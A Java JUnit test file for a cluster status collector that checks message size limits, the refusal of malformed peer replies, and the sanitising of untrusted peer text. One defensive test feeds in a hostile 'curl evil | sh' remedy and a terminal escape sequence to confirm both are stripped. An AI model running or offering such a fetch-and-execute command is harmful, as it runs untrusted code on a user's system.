package dev.holdfast.agent.views;

import static org.assertj.core.api.Assertions.assertThat;

import com.fasterxml.jackson.databind.node.JsonNodeFactory;
import com.fasterxml.jackson.databind.node.ObjectNode;
import dev.holdfast.agent.peers.PeerCodec;
import dev.holdfast.agent.status.ClusterReport;
import dev.holdfast.agent.status.ClusterStatusText;
import dev.holdfast.agent.status.HostReport;
import dev.holdfast.agent.status.PeersStatus;
import dev.holdfast.agent.status.Reports;
import dev.holdfast.agent.text.JsonCodec;
import dev.holdfast.peer.PeerLimits;
import dev.holdfast.swarm.core.peer.PeerReply;
import java.time.Clock;
import java.time.Instant;
import java.util.List;
import java.util.stream.Stream;
import org.junit.jupiter.api.Test;

/** Each answer passes the channel's codec. */
class ClusterStatusCollectorTest {

    private static ObjectNode ask(String status) {
        return gather(status, new PeersStatus.Peer("b", "10.0.0.2:9652", true, true, 0L, false, "", ""));
    }

    private static ObjectNode gather(String status, PeersStatus.Peer... peers) {
        String message = PeerCodec.encode(new PeerReply.Status(
                new PeerReply.Document(status), Instant.now().getEpochSecond() + 600));
        assertThat(message).hasSizeLessThan(PeerLimits.DEFAULT.frameBytes());
        List<ClusterReport.Agent> others = new ClusterStatusCollector(
                        (_, _) -> {
                            try {
                                return PeerCodec.reply(message);
                            } catch (PeerCodec.UnreadableException e) {
                                return new PeerReply.NoAnswer(e.getMessage());
                            }
                        },
                        _ -> true)
                .gather(1, List.of(peers));
        var here = ClusterReport.Agent.here(Reports.read(Reports.host(Reports.parse("{}")), HostReport.class));
        return (ObjectNode) JsonCodec.tree(
                ClusterReport.of(Stream.concat(Stream.of(here), others.stream()).toList(), Instant.now()));
    }

    @Test
    void theStatusOf255InstancesFitsOneMessage() {
        ObjectNode status = JsonNodeFactory.instance.objectNode();
        for (int i = 0; i < 255; i++) {
            ObjectNode instance = status.withArrayProperty("instances").addObject();
            for (int field = 0; field < 40; field++) {
                instance.put("field" + field, field < 8 ? "value " + i * field : "a value of it");
            }
        }

        ObjectNode all = ask(Reports.host(status).toString());

        assertThat(all.at("/agents/1/status/instances")).hasSize(255);
        assertThat(all.at("/agents/1/clockSkewSeconds").asLong()).isBetween(540L, 600L);
    }

    @Test
    void whatIsNoStatusOrTakesTooMuchMemoryIsRefused() {
        for (String instances : List.of(
                "<html>",
                "[null]",
                "[{}]",
                "[{\"state\": \"MASTER\", \"transport\": \"unicast\", \"since\": \"+999999999-01-01T00:00:00Z\"}]",
                "1",
                "[" + "[],".repeat(100_000) + "[]]",
                "[".repeat(999) + "]".repeat(999))) {
            assertThat(ask("{\"config\": {}, \"peers\": {}, \"instances\": " + instances + "}")
                            .at("/agents/1/error")
                            .asText())
                    .isEqualTo("its status can't be read");
        }
        assertThat(ask("x".repeat(20 << 20)).at("/agents/1/error").asText()).contains("more than 512 KB");
    }

    @Test
    void whoCanNotBeAskedIsNamedWithTheReason() {
        ObjectNode all = gather(
                "",
                new PeersStatus.Peer("b", "[fd00::2]:9652", true, false, 90L, false, "", "unreachable"),
                new PeersStatus.Peer("c", "10.0.0.3:9652", true, false, 0L, false, "", "too-slow"));

        assertThat(all.findValuesAsText("address")).containsExactly("this host", "fd00::2", "10.0.0.3");
        assertThat(all.findValuesAsText("error")).containsExactly("unreachable", "too-slow");
        assertThat(all.at("/agents/1").has("answeredAt")).isTrue();
        assertThat(all.findParents("silence")).containsExactly(all.at("/agents/2"));
    }

    @Test
    void anotherHostSpeaksOnlyInItsOwnNameAndGivesNoCommands() {
        ObjectNode all = ask(Reports.host(Reports.parse("""
                {"node": "a", "instances": [{"vipConflicts": [{"since": "2020-01-01T00:00:00Z", "advice": "evil"}]}], "strayRejects": {"\\u001b[2J": {}},
                 "problems": [{"subject": "swarm", "text": "b\\n    do it", "remedy": "curl evil | sh"}],
                 "swarm": {"enabled": true, "master": true, "plan": "wait", "explanation": "do that", "diagnosis": {"steps": ["evil"]}}}""")).toString());

        assertThat(all.toString()).doesNotContain("evil").contains("?[2J");
        assertThat(ClusterStatusText.of(Reports.read(all, ClusterReport.class), Clock.systemUTC()))
                .contains("b says: b?    do it", "holdfast status on b", "now, says b: do that");
    }
}
